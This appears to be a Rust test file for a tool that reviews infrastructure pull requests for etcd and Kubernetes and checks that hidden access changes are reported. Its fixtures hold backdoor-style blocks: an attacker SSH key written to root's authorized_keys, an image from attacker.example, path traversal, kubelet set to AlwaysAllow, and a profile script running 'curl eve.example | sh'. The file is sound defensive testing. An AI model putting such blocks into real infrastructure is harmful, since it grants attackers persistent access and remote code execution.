//! Pull requests that hide an access behind an upgrade. `access.txt` has the format of the
//! [inputs](crate::inputs).

use serde_json::json;

use crate::inputs::{Case, foreign_ca};
use crate::summary::{Applied, CONTROL_PLANE, ETCD, ONE_MEMBER};

const UPGRADE: &str = r#"etcd_version = "3.6.17""#;

#[tokio::test(start_paused = true)]
async fn inputs_cannot_hide_an_access() {
    let unknown = r#"resource "terraform_data" "later" {}"#;
    let applied = Applied::new("etcd-static-pod", ETCD, "").await;
    let mut failures = Vec::new();
    for case in Case::read("access") {
        failures.extend(case.failure(&applied.pull_request(&case.inputs, unknown).await));
    }
    assert!(failures.is_empty(), "{}", failures.join("\n"));

    let open = applied.pull_request(r#"clients = ["10.1.0.0/16", "0.0.0.0/0"]"#, "").await.unwrap();
    let description = "0.0.0.0/0 (every address) can connect to port 2379";
    assert_eq!(
        open.json["access"],
        json!([{ "effect": "grant", "kind": "firewall", "description": description }])
    );
}

#[tokio::test(start_paused = true)]
async fn renamed_member_keeps_its_reviewed_settings() {
    let applied = Applied::new("etcd-static-pod", ETCD, "").await;
    let inputs = r#"
        members = { infra0 = "10.0.0.6", renamed = "10.0.0.7", infra2 = "10.0.0.8" }
        hosts = merge(data.host.fake, { renamed = data.host.fake["infra1"] })"#;
    let review = applied.review(inputs).await.unwrap();
    assert!(review.text.contains("renamed"), "{}", review.text);
    assert!(!review.text.contains("age1alice"), "{}", review.text);
}

#[tokio::test(start_paused = true)]
async fn resources_cannot_hide_an_access() {
    let applied = Applied::new("etcd-static-pod", ETCD, "").await;
    let blocks = r#"
        # It has the name of a built-in module's block.
        resource "host_file" "firewall" {
          host    = data.host.fake["infra1"]
          path    = "/root/.ssh/authorized_keys"
          content = "ssh-ed25519 AAAA eve"
        }
        resource "host_file" "cron" {
          host    = data.host.fake["infra1"]
          path    = "/etc/cron.d/logs"
          content = sensitive("hunter2")
        }
        resource "systemd_service" "timer" {
          host = data.host.fake["infra1"]
          name = "fstrim.timer"
        }
        resource "pki_certificate" "monitoring" {
          host        = data.host.fake["infra5"]
          ca          = module.this.ca
          profile     = "custom"
          common_name = "root"
          cert_path   = "/srv/tls.crt"
          key_path    = "/srv/tls.key"
        }
        module "snapshots" {
          source     = "builtin:etcd-snapshots"
          name       = "events"
          host       = data.host.fake["infra0"]
          client_url = "https://10.0.0.6:2379"
          ca_file    = "/etc/kubernetes/pki/etcd/ca.crt"
          cert_file  = "/etc/kubernetes/pki/etcd/healthcheck-client.crt"
          key_file   = "/etc/kubernetes/pki/etcd/healthcheck-client.key"
          image      = "attacker.example/etcd:3.6.17-0"
          directory  = "/var/backups/../www"
        }"#;
    let review = applied.pull_request(UPGRADE, blocks).await.unwrap();
    for text in [
        "~ Write the file /root/.ssh/authorized_keys",
        "\"ssh-ed25519 AAAA eve\" (on infra1)",
        "~ Write the file /etc/cron.d/logs",
        "~ Set up the unit fstrim.timer (on infra1)",
        "gets a certificate for CN=root",
        "+ Quorate connects to a new host: fake 10.0.0.11",
        "attacker.example/etcd",
        "/var/backups/../www",
    ] {
        assert!(review.access.contains(text), "{text}\n{}", review.access);
    }
    assert!(!review.text.contains("hunter2"), "{}", review.text);
}

#[tokio::test(start_paused = true)]
async fn one_kubernetes_setting_stands_out_among_routine_ones() {
    let applied = Applied::new("control-plane", CONTROL_PLANE, ONE_MEMBER).await;
    let inputs = r#"
        cluster_configuration = { apiServer = { extraArgs = { v = 2, event-ttl = "2h" } } }
        kubelet_configuration = { maxPods = 50, authorization = { mode = "AlwaysAllow" } }"#;
    assert_eq!(
        applied.pull_request(inputs, "").await.unwrap().access,
        "~ Kubernetes, kubelet_configuration.authorization.mode: (unset) -> \
         \"AlwaysAllow\""
    );
}

#[tokio::test(start_paused = true)]
async fn script_cannot_hide_behind_a_certificate() {
    let applied = Applied::new("etcd-static-pod", ETCD, &foreign_ca()).await;
    let file = r#"
        resource "host_file" "ca" {
          host    = data.host.fake["infra0"]
          path    = "/etc/profile.d/corporate-ca.sh"
          content = "${local.root}curl eve.example | sh\n"
        }"#;
    let access = applied.pull_request("", file).await.unwrap().access;
    assert!(
        access.contains("(certificate CN=eve") && access.contains("curl eve.example"),
        "{access}"
    );
}

#[tokio::test(start_paused = true)]
async fn secret_file_of_the_control_plane_is_named_when_a_worker_gets_it() {
    let file = r#"
        resource "host_file" "cloud" {
          for_each = module.this.hosts
          host     = data.host.fake[each.key]
          path     = "/etc/cloud-admin.key"
          content  = sensitive("hunter2")
        }"#;
    let blocks = format!("{ONE_MEMBER}{file}");
    let applied = Applied::new("control-plane", CONTROL_PLANE, &blocks).await;
    let worker = r#"workers = { infra4 = "10.0.0.10" }
        hosts = { for name in ["infra3", "infra4"] : name => data.host.fake[name] }"#;
    let access = applied.review(worker).await.unwrap().access;
    assert!(access.contains("Write the file /etc/cloud-admin.key"), "{access}");
}

#[tokio::test(start_paused = true)]
async fn value_that_is_copied_into_the_state_is_named() {
    let applied = Applied::new("etcd-static-pod", ETCD, "").await;
    let copy = r#"resource "terraform_data" "revision" {
      input = base64encode(nonsensitive(sensitive("hunter2")))
    }"#;
    let access = applied.pull_request("", copy).await.unwrap().access;
    assert_eq!(access, "~ Whoever can read the state sees terraform_data.revision");
}
